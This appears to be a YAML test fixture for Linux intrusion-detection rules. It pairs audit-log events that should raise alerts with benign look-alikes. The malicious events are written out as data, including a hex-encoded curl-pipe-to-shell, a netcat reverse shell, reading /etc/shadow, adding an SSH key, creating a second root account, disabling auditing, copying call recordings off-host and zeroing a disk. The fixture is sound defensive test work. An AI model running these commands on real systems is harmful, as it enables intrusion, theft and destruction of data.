- name: the exchange pipes a download into a shell
  expect: [linux_server_fetches_code]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:1): ppid=1 pid=5 uid=0 exe=\"/usr/sbin/asterisk\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:1): a0=\"asterisk\""}
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:2): ppid=5 pid=7 uid=0 exe=\"/usr/bin/dash\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:2): a0=\"dash\" a1=\"-c\" a2=6375726C20782E6578616D706C65207C207368"}
- name: the exchange converts a recording
  expect: []
  near: [linux_server_fetches_code]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:3): ppid=1 pid=5 uid=0 exe=\"/usr/sbin/asterisk\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:3): a0=\"asterisk\""}
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:4): ppid=5 pid=7 uid=0 exe=\"/usr/bin/dash\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:4): a0=\"dash\" a1=\"-c\" a2=736F7820612E77617620612E6D7033"}
- name: netcat serves a shell
  expect: [linux_reverse_shell]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:5): ppid=1 pid=7 uid=0 exe=\"/usr/bin/nc.traditional\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:5): a0=\"nc.traditional\" a1=\"-e\" a2=\"/bin/sh\" a3=\"203.0.113.9\" a4=\"4444\""}
- name: netcat tests a port
  expect: []
  near: [linux_reverse_shell]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:6): ppid=1 pid=7 uid=0 exe=\"/usr/bin/nc.openbsd\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:6): a0=\"nc.openbsd\" a1=\"-zv\" a2=\"db\" a3=\"5432\""}
- name: the hashes are printed
  expect: [linux_secrets_copied]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:7): ppid=1 pid=7 uid=0 exe=\"/usr/bin/cat\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:7): a0=\"cat\" a1=\"/etc/shadow\""}
- name: a public key is printed
  expect: []
  near: [linux_secrets_copied]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:8): ppid=1 pid=7 uid=0 exe=\"/usr/bin/cat\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:8): a0=\"cat\" a1=\"/var/lib/asterisk/.ssh/id_ed25519.pub\""}
- name: a key is appended
  expect: [linux_login_key_added]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:9): ppid=1 pid=7 uid=0 exe=\"/usr/bin/tee\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:9): a0=\"tee\" a1=\"-a\" a2=\"/var/lib/asterisk/.ssh/authorized_keys\""}
- name: the keys are counted
  expect: []
  near: [linux_login_key_added]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:10): ppid=1 pid=7 uid=0 exe=\"/usr/bin/wc\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:10): a0=\"wc\" a1=\"/var/lib/asterisk/.ssh/authorized_keys\""}
- name: a second root
  expect: [linux_second_root]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:11): ppid=1 pid=7 uid=0 exe=\"/usr/sbin/useradd\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:11): a0=\"useradd\" a1=\"-o\" a2=\"-u\" a3=\"0\" a4=\"backup2\""}
- name: a new colleague
  expect: []
  near: [linux_second_root]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:12): ppid=1 pid=7 uid=0 exe=\"/usr/sbin/useradd\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:12): a0=\"useradd\" a1=\"-u\" a2=\"1007\" a3=\"bob\""}
- name: auditing is turned off
  expect: [linux_logging_stopped]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:13): ppid=1 pid=7 uid=0 exe=\"/usr/sbin/auditctl\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:13): a0=\"auditctl\" a1=\"-e\" a2=\"0\""}
- name: the log service is restarted
  expect: []
  near: [linux_logging_stopped]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:14): ppid=1 pid=7 uid=0 exe=\"/usr/bin/systemctl\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:14): a0=\"systemctl\" a1=\"restart\" a2=\"rsyslog\""}
- name: recordings are copied away
  expect: [linux_recordings_sent]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:15): ppid=1 pid=7 uid=0 exe=\"/usr/bin/rclone\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:15): a0=\"rclone\" a1=\"copy\" a2=\"/var/spool/asterisk/monitor\" a3=\"far:\""}
- name: recordings are listed
  expect: []
  near: [linux_recordings_sent]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:16): ppid=1 pid=7 uid=0 exe=\"/usr/bin/ls\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:16): a0=\"ls\" a1=\"/var/spool/asterisk/monitor\""}
- name: a disk is filled with zeros
  expect: [linux_disk_wiped]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:17): ppid=1 pid=7 uid=0 exe=\"/usr/bin/dd\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:17): a0=\"dd\" a1=\"if=/dev/zero\" a2=\"of=/dev/sda\""}
- name: a disk is read
  expect: []
  near: [linux_disk_wiped]
  events:
    - {syslog: "<14>1 {time} web audit - - - type=SYSCALL msg=audit(:18): ppid=1 pid=7 uid=0 exe=\"/usr/bin/dd\""}
    - {syslog: "<14>1 {time} web audit - - - type=EXECVE msg=audit(:18): a0=\"dd\" a1=\"if=/dev/sda\" a2=\"of=/dev/null\""}
- name: a password opens ten hosts
  expect: [linux_many_hosts_entered]
  events:
    - {count: 10, syslog: "<38>1 {time} host{n} sshd 7 - - Accepted password for ann from 10.0.0.5 port 50 ssh2"}
- name: a deployment with a key
  expect: []
  near: [linux_many_hosts_entered]
  events:
    - {count: 30, syslog: "<38>1 {time} host{n} sshd 7 - - Accepted publickey for ann from 10.0.0.5 port 50 ssh2"}
